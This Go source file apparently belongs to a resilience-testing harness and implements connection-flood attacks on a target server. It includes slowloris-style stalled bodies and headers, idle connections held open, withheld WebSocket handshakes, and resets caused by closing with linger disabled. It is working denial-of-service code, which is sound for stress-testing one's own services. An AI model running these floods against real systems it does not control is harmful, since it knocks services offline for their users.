package main

import (
	"context"
	"net"
)

// The attacks in this file are connection floods. They open a very large number of connections that
// each do almost nothing.

// defaultFloodSize is the number of connections in a flood. It exceeds the server's limit for all
// clients together.
const defaultFloodSize = 18_000

func (a *attacker) stallBodies(ctx context.Context) {
	a.floodConnections(ctx, a.rawHeader("POST /api/sessions", "", 1)+"\r\n{")
}

func (a *attacker) stallHeaders(ctx context.Context) {
	a.floodConnections(ctx, a.rawHeader("GET /", "", 0))
}

func (a *attacker) holdIdleConnections(ctx context.Context) {
	a.floodConnections(ctx, a.rawHeader("GET /healthz", "", 0)+"\r\n")
}

func (a *attacker) withholdHello(ctx context.Context) {
	a.floodConnections(ctx, a.rawHeader("GET "+a.victim.path("/live"), "", 0)+
		"Connection: Upgrade\r\nUpgrade: websocket\r\nSec-WebSocket-Version: 13\r\nSec-WebSocket-Key: AAAAAAAAAAAAAAAAAAAAAA==\r\n\r\n")
}

// floodConnections keeps a.floodSize connections open that each send text and then stay silent. It
// replaces a connection as soon as the server closes it.
func (a *attacker) floodConnections(ctx context.Context, text string) {
	runWorkers(ctx, a.floodSize, func(int) error {
		conn, err := a.dialAndWrite(ctx, text)
		if a.record(ctx, "connections", err) != nil {
			return err
		}
		defer conn.Close()
		defer context.AfterFunc(ctx, func() { conn.Close() })()
		for buf := make([]byte, 512); err == nil; {
			_, err = conn.Read(buf)
		}
		return nil
	})
}

func (a *attacker) closeEarly(ctx context.Context) {
	request := a.rawHeader("GET /api/scenarios/commit-rule/run", "", 0) + "\r\n"
	runWorkers(ctx, 64, func(int) error {
		conn, err := a.dialAndWrite(ctx, request)
		if a.record(ctx, "connections", err) != nil {
			return err
		}
		disableLinger(conn)
		return conn.Close()
	})
}

// disableLinger makes Close reset conn, so that its port is free immediately instead of staying in
// TIME_WAIT.
func disableLinger(conn net.Conn) {
	if tcp, ok := conn.(*net.TCPConn); ok {
		_ = tcp.SetLinger(0) // If this fails, the port is only released later.
	}
}
